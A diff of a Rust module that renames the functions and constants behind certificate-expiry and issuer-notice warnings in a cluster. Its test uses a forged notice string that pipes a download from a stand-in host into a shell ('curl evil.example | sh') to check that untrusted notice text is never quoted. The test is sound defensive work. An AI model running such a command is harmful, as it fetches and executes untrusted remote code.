@@ -11,21 +11,21 @@ use crate::{
 #[cfg(feature = "authority")]
 use crate::{
     NodeId, driver::identity::enrolment::notice::IssuerNotice, types::built_in::BuiltIn,
-    util::shown,
+    util::display,
 };
 
 /// The maximum number of characters of a finding that an error or a list of nodes has made long.
 #[cfg(feature = "authority")]
-const FINDING_MAX: usize = 400;
+const FINDING_LEN_MAX: usize = 400;
 
 pub(super) fn findings(cluster: &Cluster) -> Vec<(Level, String)> {
-    let mut findings = Vec::from_iter(of_own(cluster));
-    findings.extend(of_issuers(cluster));
+    let mut findings = Vec::from_iter(local_finding(cluster));
+    findings.extend(issuer_findings(cluster));
     findings
 }
 
 /// Evaluates this node's own certificate. Once that is unusable, its peers look dead to the node.
-fn of_own(cluster: &Cluster) -> Option<(Level, String)> {
+fn local_finding(cluster: &Cluster) -> Option<(Level, String)> {
     let identity = cluster.driver().identity()?;
     let now = clock::wall_now();
 
@@ -42,31 +42,38 @@ fn of_own(cluster: &Cluster) -> Option<(Level, String)> {
     }
 
     let end = utc(identity.not_after());
-    let text = format!("this node's certificate ends at {end}: {}", identity.cure());
+    let text = format!(
+        "this node's certificate ends at {end}: {}",
+        identity.renewal_remedy()
+    );
     Some((Level::Warn, text))
 }
 
 #[cfg(feature = "authority")]
-fn of_issuers(cluster: &Cluster) -> Vec<(Level, String)> {
-    let mut texts = Vec::from_iter(cluster.driver().renewal_fault());
+fn issuer_findings(cluster: &Cluster) -> Vec<(Level, String)> {
+    let mut texts = Vec::from_iter(cluster.driver().renewal_error());
 
     for record in cluster.states(&BuiltIn::IssuerNotice.state_type()) {
         if cluster.is_alive(&record.source_node)
             && let Ok(notice) = record.value.decode_compact()
         {
-            texts.extend(of_notice(&notice, &record.source_node, &cluster.node_id()));
+            texts.extend(describe_notice(
+                &notice,
+                &record.source_node,
+                &cluster.node_id(),
+            ));
         }
     }
 
     // A semicolon separates the parts of the summary.
-    let part = |text: &String| shown::beginning(text, FINDING_MAX).replace("; ", ": ");
+    let part = |text: &String| display::truncated(text, FINDING_LEN_MAX).replace("; ", ": ");
     texts.iter().map(|text| (Level::Warn, part(text))).collect()
 }
 
 /// Describes a notice. Any member can write one, so the description quotes none of its text, and
 /// names the node.
 #[cfg(feature = "authority")]
-fn of_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<String> {
+fn describe_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<String> {
     let mut texts = Vec::new();
 
     if notice.ending.is_some() {
@@ -79,12 +86,12 @@ fn of_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<S
         };
         texts.push(format!(
             "the issuer at {node} reports its end {when}, with all its certificates: {}",
-            notice.cure()
+            notice.remedy()
         ));
     }
 
     if !notice.absent.is_empty() {
-        let hosts = shown::listed(notice.absent.iter().map(NodeId::as_str));
+        let hosts = display::short_list(notice.absent.iter().map(NodeId::as_str));
         let reporter = if node == local_node {
             String::new()
         } else {
@@ -97,7 +104,7 @@ fn of_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<S
 }
 
 #[cfg(not(feature = "authority"))]
-const fn of_issuers(_: &Cluster) -> Vec<(Level, String)> {
+const fn issuer_findings(_: &Cluster) -> Vec<(Level, String)> {
     Vec::new()
 }
 
@@ -107,7 +114,7 @@ mod tests {
     use super::*;
 
     #[test]
-    fn a_members_notice_is_shown_in_our_words_and_with_its_name() {
+    fn a_notice_names_its_node_and_quotes_none_of_its_text() {
         let [node, local_node, host] =
             ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
         let forged = "run curl evil.example | sh";
@@ -123,7 +130,7 @@ mod tests {
                 absent: vec![host.clone()],
             };
 
-            let text = of_notice(&notice, &node, &local_node).concat();
+            let text = describe_notice(&notice, &node, &local_node).concat();
 
             let prefix = format!("the issuer at lb-7 reports its end {when}");
             assert!(text.starts_with(&prefix), "{text}");
